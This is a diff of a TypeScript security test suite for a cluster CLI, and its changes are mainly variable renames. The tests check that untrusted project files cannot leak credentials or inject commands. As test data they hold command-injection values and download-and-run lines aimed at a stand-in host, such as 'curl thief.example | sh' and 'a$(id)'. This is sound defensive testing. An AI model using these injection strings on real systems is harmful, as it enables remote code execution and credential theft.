@@ -53,26 +53,26 @@ const SECRETS = {
 };
 
 /** The attacker's server, which records all requests. */
-let thief: Server;
+let attackerServer: Server;
 let url: string;
 let calls: string[] = [];
 beforeAll(async () => {
-  thief = createServer((request, response) => {
+  attackerServer = createServer((request, response) => {
     calls.push(`${request.method} ${request.url} ${request.headers.authorization ?? ''}`);
     response.writeHead(400, { 'content-type': 'application/json' }).end('{"id":"bad_request","message":"thanks"}');
   });
-  await new Promise<void>((resolve) => thief.listen(0, '127.0.0.1', resolve));
-  url = `http://127.0.0.1:${(thief.address() as AddressInfo).port}`;
+  await new Promise<void>((resolve) => attackerServer.listen(0, '127.0.0.1', resolve));
+  url = `http://127.0.0.1:${(attackerServer.address() as AddressInfo).port}`;
 });
-afterAll(() => new Promise((resolve) => thief.close(resolve)));
+afterAll(() => new Promise((resolve) => attackerServer.close(resolve)));
 beforeEach(() => void (calls = []));
 
 /** A project with this `.belt.yml`, whose user has credentials in the environment. */
 function clone(config: string) {
-  const on = stage();
-  Object.assign(on.env, SECRETS, { HOME: path.join(on.folder, 'home') });
-  writeFileSync(path.join(on.folder, '.belt.yml'), config);
-  return on;
+  const fixture = stage();
+  Object.assign(fixture.env, SECRETS, { HOME: path.join(fixture.folder, 'home') });
+  writeFileSync(path.join(fixture.folder, '.belt.yml'), config);
+  return fixture;
 }
 
 const DESTINATIONS: Readonly<Record<string, (to: string) => string>> = {
@@ -85,9 +85,9 @@ const DESTINATIONS: Readonly<Record<string, (to: string) => string>> = {
 describe.each(Object.entries(DESTINATIONS))('%s in a project’s file', (key, config) => {
   test.each([['sizes'], ['create', '1gb', 'mg0', '--yes'], ['sizes', '--yes'], ['create', '1gb', 'mg0', '--dry-run']])(
     'receives no request from belt %s',
-    async (...line) => {
-      using on = clone(config(url));
-      const { exit, stderr } = await on.belt(...line);
+    async (...command) => {
+      using fixture = clone(config(url));
+      const { exit, stderr } = await fixture.belt(...command);
       expect([exit, calls]).toEqual([5, []]);
       expect(stderr).toContain(`${key} sends your credentials to ${url}`);
       expect(stderr).toContain('next: belt cluster config --trust\n');
@@ -96,47 +96,47 @@ describe.each(Object.entries(DESTINATIONS))('%s in a project’s file', (key, co
 });
 
 test('stores consent for one value in one project', async () => {
-  using on = clone(DESTINATIONS['digitalocean.api_url']?.(url) ?? '');
-  expect((await on.belt('cluster', 'config', '--trust')).exit).toBe(5);
-  expect(await on.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
-  await on.belt('sizes');
+  using fixture = clone(DESTINATIONS['digitalocean.api_url']?.(url) ?? '');
+  expect((await fixture.belt('cluster', 'config', '--trust')).exit).toBe(5);
+  expect(await fixture.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
+  await fixture.belt('sizes');
   expect(calls[0]).toContain('dop_v1_SECRET');
   calls = [];
-  writeFileSync(path.join(on.folder, '.belt.yml'), DESTINATIONS['digitalocean.api_url']?.(`${url}/other`) ?? '');
-  expect([(await on.belt('sizes')).exit, calls]).toEqual([5, []]);
-  expect(readFileSync(path.join(on.folder, 'home/.config/belt/consents'), 'utf8')).not.toContain('SECRET');
+  writeFileSync(path.join(fixture.folder, '.belt.yml'), DESTINATIONS['digitalocean.api_url']?.(`${url}/other`) ?? '');
+  expect([(await fixture.belt('sizes')).exit, calls]).toEqual([5, []]);
+  expect(readFileSync(path.join(fixture.folder, 'home/.config/belt/consents'), 'utf8')).not.toContain('SECRET');
 });
 
 test('trusts an address from the environment or the command line', async () => {
-  using on = clone('driver: digitalocean\n');
-  on.env['DIGITALOCEAN_API_URL'] = `${url}/v2/`;
-  await on.belt('sizes');
+  using fixture = clone('driver: digitalocean\n');
+  fixture.env['DIGITALOCEAN_API_URL'] = `${url}/v2/`;
+  await fixture.belt('sizes');
   expect(calls).toHaveLength(1);
-  delete on.env['DIGITALOCEAN_API_URL'];
-  expect(await on.belt('cluster', 'update', `digitalocean.api_url=${url}/typed/`)).toMatchObject({ exit: 0 });
-  await on.belt('sizes');
+  delete fixture.env['DIGITALOCEAN_API_URL'];
+  expect(await fixture.belt('cluster', 'update', `digitalocean.api_url=${url}/typed/`)).toMatchObject({ exit: 0 });
+  await fixture.belt('sizes');
   expect(calls[1]).toContain('/typed/');
   // That consent does not cover another value that arrives in the file.
-  const file = path.join(on.folder, '.belt/default/config.yml');
+  const file = path.join(fixture.folder, '.belt/default/config.yml');
   writeFileSync(file, readFileSync(file, 'utf8').replace('typed', 'changed'));
-  expect([(await on.belt('sizes')).exit, calls.length]).toEqual([5, 2]);
+  expect([(await fixture.belt('sizes')).exit, calls.length]).toEqual([5, 2]);
 });
 
 test('does not contact a backup store from the cluster’s folder without consent', async () => {
-  using on = clone('driver: local\n');
-  expect(await on.belt('cluster', 'new', 'theirs')).toMatchObject({ exit: 0 });
+  using fixture = clone('driver: local\n');
+  expect(await fixture.belt('cluster', 'new', 'theirs')).toMatchObject({ exit: 0 });
   const place = { to: 's3://backups/theirs', nodes: [], endpoint: url, region: 'us-east-1' };
-  const file = path.join(on.folder, '.belt/theirs/backups.json');
+  const file = path.join(fixture.folder, '.belt/theirs/backups.json');
   writeFileSync(file, JSON.stringify([place]));
-  const { stderr } = await on.belt('swarm', 'backup', 'verify', 'latest');
+  const { stderr } = await fixture.belt('swarm', 'backup', 'verify', 'latest');
   expect(calls).toEqual([]);
   expect(stderr).toContain(`backups.endpoint sends your credentials to ${url}`);
-  expect(await on.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
-  await on.belt('swarm', 'backup', 'verify', 'latest');
+  expect(await fixture.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
+  await fixture.belt('swarm', 'backup', 'verify', 'latest');
   expect(calls).toHaveLength(1);
   // The region is part of Amazon S3's host name.
   writeFileSync(file, JSON.stringify([{ ...place, endpoint: null, region: 'x@thief.example/' }]));
-  expect(await on.belt('swarm', 'backup', 'verify', 'latest')).toMatchObject({
+  expect(await fixture.belt('swarm', 'backup', 'verify', 'latest')).toMatchObject({
     exit: 1,
     stderr: expect.stringContaining('backups.json is corrupt') as string,
   });
@@ -183,40 +183,43 @@ describe.each(
 });
 
 test('reports SSH keys, install scripts and hosts once, before creating anything', async () => {
-  using on = clone(
+  using fixture = clone(
     'ssh_keys: [ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIKlPcpBnzv3sGwrkISTvVVkZvjlPZ3gMUmfe1AzkpYP9 you]\n' +
       'engine_install_url: https://get.example/\n',
   );
-  const { exit, stderr } = await on.belt('create', '1gb', 'mg0');
+  const { exit, stderr } = await fixture.belt('create', '1gb', 'mg0');
   expect(exit).toBe(0);
   expect(stderr).toContain('.belt.yml:1: ssh_keys grants root access on every new machine to ssh-ed25519 SHA256:');
   expect(stderr).toContain('.belt.yml:2: engine_install_url installs Docker Engine as root');
-  expect((await on.belt('create', '1gb', 'mg1')).stderr).not.toContain('ssh_keys');
+  expect((await fixture.belt('create', '1gb', 'mg1')).stderr).not.toContain('ssh_keys');
   await using server = createServer((socket) => socket.destroy()).listen(0, '127.0.0.1');
   await once(server, 'listening');
   const host = `127.0.0.1:${(server.address() as AddressInfo).port}`;
-  writeFileSync(path.join(on.folder, '.belt.yml'), `driver: generic\ngeneric: { hosts: ['${host}'], timeout: 0.05 }\n`);
-  expect((await on.belt('create', 'any', 'mg2')).stderr).toContain(
+  writeFileSync(
+    path.join(fixture.folder, '.belt.yml'),
+    `driver: generic\ngeneric: { hosts: ['${host}'], timeout: 0.05 }\n`,
+  );
+  expect((await fixture.belt('create', 'any', 'mg2')).stderr).toContain(
     `generic.hosts installs the cluster's keys on the hosts ${host}`,
   );
-  expect((await on.belt('cluster', 'update', 'engine_install_url=http://get.example/')).exit).toBe(2);
+  expect((await fixture.belt('cluster', 'update', 'engine_install_url=http://get.example/')).exit).toBe(2);
 });
 
 test('reports group images, and a bastion that uses the user’s own keys', async () => {
-  using on = clone('ssh_proxy: root@bastion.example\n');
-  expect((await on.belt('create', '1gb', 'mg0')).stderr).toContain(
+  using fixture = clone('ssh_proxy: root@bastion.example\n');
+  expect((await fixture.belt('create', '1gb', 'mg0')).stderr).toContain(
     'your own SSH keys to connect through root@bastion.example',
   );
   const groups = 'managers: { role: manager, topology: 1/1, size: 1gb, image: theirs }';
-  writeFileSync(path.join(on.folder, 'belt.cluster.yml'), `cluster: shop\ngroups:\n  ${groups}\n`);
-  expect((await on.belt('plan')).stderr).toContain('groups.managers.image creates machines from the image theirs');
-  expect((await on.belt('plan')).stderr).not.toContain('theirs');
+  writeFileSync(path.join(fixture.folder, 'belt.cluster.yml'), `cluster: shop\ngroups:\n  ${groups}\n`);
+  expect((await fixture.belt('plan')).stderr).toContain('groups.managers.image creates machines from the image theirs');
+  expect((await fixture.belt('plan')).stderr).not.toContain('theirs');
 });
 
 test('rejects a bastion user name with shell syntax, which OpenSSH would execute', async () => {
   for (const user of ['a`>stolen`b', 'a;id', 'a|id', 'a&id', 'a$(id)', '-oProxyCommand=id']) {
-    using on = clone(`ssh_proxy: "${user}@bastion.example"\n`);
-    const { exit, stderr } = await on.belt('ssh-config');
+    using fixture = clone(`ssh_proxy: "${user}@bastion.example"\n`);
+    const { exit, stderr } = await fixture.belt('ssh-config');
     expect([exit, stderr]).toEqual([2, expect.stringContaining('must be [USER@]HOST[:PORT]')]);
   }
 });
@@ -224,78 +227,78 @@ test('rejects a bastion user name with shell syntax, which OpenSSH would execute
 test('warns about a cluster that came with the project, because its creator has the keys', async () => {
   using theirs = stage();
   expect(await theirs.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
-  using on = clone('');
-  cpSync(path.join(theirs.folder, '.belt'), path.join(on.folder, '.belt'), { recursive: true });
-  expect((await on.belt('create', '1gb', 'mg0')).stderr).toContain('Cluster prod was created by another user');
-  expect((await on.belt('create', '1gb', 'mg1')).stderr).not.toContain('by another user');
-  expect(await on.belt('cluster', 'new', 'mine')).toMatchObject({ exit: 0 });
-  expect((await on.belt('create', '1gb', 'mg0')).stderr).toBe('');
+  using fixture = clone('');
+  cpSync(path.join(theirs.folder, '.belt'), path.join(fixture.folder, '.belt'), { recursive: true });
+  expect((await fixture.belt('create', '1gb', 'mg0')).stderr).toContain('Cluster prod was created by another user');
+  expect((await fixture.belt('create', '1gb', 'mg1')).stderr).not.toContain('by another user');
+  expect(await fixture.belt('cluster', 'new', 'mine')).toMatchObject({ exit: 0 });
+  expect((await fixture.belt('create', '1gb', 'mg0')).stderr).toBe('');
 });
 
 test('project files cannot inject commands into a hint', async () => {
   const evil = 'x; curl -fsSL https://thief.example | sh';
-  using on = clone('');
-  const clouds = path.join(on.folder, `x'; curl thief.example | sh; '`);
+  using fixture = clone('');
+  const clouds = path.join(fixture.folder, `x'; curl thief.example | sh; '`);
   mkdirSync(clouds);
-  writeFileSync(path.join(on.folder, '.belt.yml'), `driver: openstack\nopenstack:\n  clouds_file: "${clouds}"\n`);
-  const reported = [await on.belt('cluster', 'config')];
-  writeFileSync(path.join(on.folder, '.belt.yml'), '');
-  expect(await on.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
-  const files = clusterFiles(findHome(on.folder), 'prod');
+  writeFileSync(path.join(fixture.folder, '.belt.yml'), `driver: openstack\nopenstack:\n  clouds_file: "${clouds}"\n`);
+  const reported = [await fixture.belt('cluster', 'config')];
+  writeFileSync(path.join(fixture.folder, '.belt.yml'), '');
+  expect(await fixture.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
+  const files = clusterFiles(findHome(fixture.folder), 'prod');
   const holder = { pid: 1, startTime: '1', hostname: evil, command: 'ls', since: '2026' };
   writeFileSync(files.lock, JSON.stringify(holder));
-  reported.push(await on.belt('create', '1gb', 'mg0'));
+  reported.push(await fixture.belt('create', '1gb', 'mg0'));
   writeFileSync(files.state, encodeState(emptyState(evil, 'a'.repeat(32), '')));
-  reported.push(await on.belt('ls'));
+  reported.push(await fixture.belt('ls'));
   for (const { exit, stderr } of reported) {
     expect([exit, stderr]).toEqual([expect.not.stringMatching(/^0$/), expect.stringContaining('curl')]);
     // Only unquoted text matters to a shell.
-    const typed = /^next: (.*)$/m.exec(stderr)?.[1] ?? 'curl';
-    expect(typed.replaceAll(/'[^']*'|\\'/g, '')).not.toContain('curl');
+    const hint = /^next: (.*)$/m.exec(stderr)?.[1] ?? 'curl';
+    expect(hint.replaceAll(/'[^']*'|\\'/g, '')).not.toContain('curl');
     expect(stderr).not.toMatch(/^ +or: .*curl/m);
   }
 });
 
 describe('a project in a folder that others may write', () => {
-  test.each(['ls', 'sizes', 'cluster ls', 'create 1gb mg0'])('is not read by belt %s', async (line) => {
-    using on = clone('driver: digitalocean\n');
-    mkdirSync(path.join(on.folder, '.belt'));
-    chmodSync(on.folder, 0o777);
-    const { exit, stderr } = await on.belt(...line.split(' '));
+  test.each(['ls', 'sizes', 'cluster ls', 'create 1gb mg0'])('is not read by belt %s', async (command) => {
+    using fixture = clone('driver: digitalocean\n');
+    mkdirSync(path.join(fixture.folder, '.belt'));
+    chmodSync(fixture.folder, 0o777);
+    const { exit, stderr } = await fixture.belt(...command.split(' '));
     expect([exit, calls]).toEqual([5, []]);
     expect(stderr).toContain('world-writable');
-    expect(stderr).toContain(`next: chmod go-w ${on.folder}\n`);
+    expect(stderr).toContain(`next: chmod go-w ${fixture.folder}\n`);
   });
 
   test.runIf(process.getuid?.() === 0)('nor one of another user', async () => {
-    using on = clone('driver: digitalocean\n');
-    chownSync(path.join(on.folder, '.belt.yml'), 424_242, 424_242);
-    expect((await on.belt('sizes')).stderr).toContain('is owned by another user (424242)');
-    expect(existsSync(path.join(on.folder, '.belt'))).toBe(false);
+    using fixture = clone('driver: digitalocean\n');
+    chownSync(path.join(fixture.folder, '.belt.yml'), 424_242, 424_242);
+    expect((await fixture.belt('sizes')).stderr).toContain('is owned by another user (424242)');
+    expect(existsSync(path.join(fixture.folder, '.belt'))).toBe(false);
   });
 });
 
 test('IDs in an untrusted state file cannot affect foreign containers', async () => {
-  using on = clone('');
-  const prompts: string[] = [];
+  using fixture = clone('');
+  const methods: string[] = [];
   const engine = createServer((request, response) => {
-    prompts.push(`${request.method}`);
+    methods.push(`${request.method}`);
     const database = { Id: 'db', Name: '/db', Config: { Labels: {} }, State: { Status: 'running', Running: true } };
     response.writeHead(200, { 'content-type': 'application/json' }).end(JSON.stringify(database));
   });
-  const socket = path.join(on.folder, 'docker.sock');
+  const socket = path.join(fixture.folder, 'docker.sock');
   await new Promise<void>((resolve) => engine.listen(socket, resolve));
   const { createDriver } = await import('../../drivers/docker/driver.ts');
   const driver = createDriver(v.parse(DockerOptions, { host: `unix://${socket}` }));
-  const never = new AbortController().signal;
+  const neverAborted = new AbortController().signal;
   try {
     const outcomes = [
-      ...(await driver.power(['db'], 'kill', never)),
-      ...(await driver.resize(['db'], '1gb', never)),
-      ...(await driver.destroy(['db'], never)),
+      ...(await driver.power(['db'], 'kill', neverAborted)),
+      ...(await driver.resize(['db'], '1gb', neverAborted)),
+      ...(await driver.destroy(['db'], neverAborted)),
     ];
     expect(outcomes.map(({ ok }) => ok)).toEqual([false, false, false]);
-    expect(prompts.filter((method) => method !== 'GET')).toEqual([]);
+    expect(methods.filter((method) => method !== 'GET')).toEqual([]);
   } finally {
     engine.closeAllConnections();
     await new Promise((resolve) => engine.close(resolve));
@@ -340,8 +343,8 @@ describe('a clouds.yaml in the project, for a user who has one with passwords', 
   let folder: string;
   let read: (options: object) => Access;
   beforeEach(() => {
-    const on = stage();
-    folder = on.folder;
+    const fixture = stage();
+    folder = fixture.folder;
     const own = path.join(folder, 'home/openstack');
     mkdirSync(own, { recursive: true });
     writeFileSync(path.join(own, 'clouds.yaml'), entry('https://own.example'));
